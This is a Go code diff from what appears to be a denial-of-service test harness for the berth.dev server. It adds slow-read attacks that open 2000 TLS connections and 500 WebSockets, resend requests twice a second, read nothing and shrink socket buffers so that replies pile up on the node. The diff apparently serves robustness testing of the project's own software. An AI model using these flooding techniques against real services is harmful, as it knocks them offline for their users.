@@ -4,6 +4,7 @@ import (
 	"bufio"
 	"bytes"
 	"crypto/rand"
+	"crypto/tls"
 	"encoding/base64"
 	"encoding/binary"
 	"fmt"
@@ -13,6 +14,7 @@ import (
 	"strconv"
 	"strings"
 	"sync/atomic"
+	"time"
 
 	"berth.dev/berth/internal/auth"
 	"berth.dev/berth/internal/wire"
@@ -134,6 +136,24 @@ func (a *attacker) hold(connections int, data []byte) {
 	})
 }
 
+// ignoreResponses asks for more than the kernel's buffers hold, so that a reply stays in the node for each connection.
+func ignoreResponses(a *attacker) {
+	request := httpRequest("POST "+cellsPath+"0/call/large", "Authorization: Bearer "+a.token("mallory", oneKey), "Content-Length: 0")
+	a.repeat(2000, func(int) { a.connectTLS(a.HTTP, func(conn net.Conn) { a.nag(conn, request) }) })
+}
+
+func ignoreMessages(a *attacker) {
+	a.sockets(500, func(conn net.Conn) { a.nag(conn, fragment(wholeBinary, 0)) })
+}
+
+// nag sends the same bytes twice a second, and reads nothing. Its small buffer leaves what is unread at the node.
+func (a *attacker) nag(conn net.Conn, data []byte) {
+	_ = conn.(*tls.Conn).NetConn().(*net.TCPConn).SetReadBuffer(4 << 10) // a larger one only weakens the attack
+	for a.send(conn, data) {
+		time.Sleep(500 * time.Millisecond)
+	}
+}
+
 // sockets keeps so many WebSockets open to one actor.
 func (a *attacker) sockets(count int, use func(net.Conn)) {
 	upgrade := httpRequest("GET "+cellsPath+"0/connect", "Authorization: Bearer "+a.token("mallory", oneKey),
@@ -159,8 +179,8 @@ func fragment(opcode byte, size int) []byte {
 	return append(header, make([]byte, 4+size)...)
 }
 
-// The first byte of a fragment. Only a ping is marked as final.
-const continuation, firstOfBinary, ping = 0x00, 0x02, 0x89
+// The first byte of a fragment. The last two are marked as final.
+const continuation, firstOfBinary, wholeBinary, ping = 0x00, 0x02, 0x82, 0x89
 
 func holdMessages(a *attacker) {
 	unfinished := fragment(firstOfBinary, wire.MaxMessage-1)
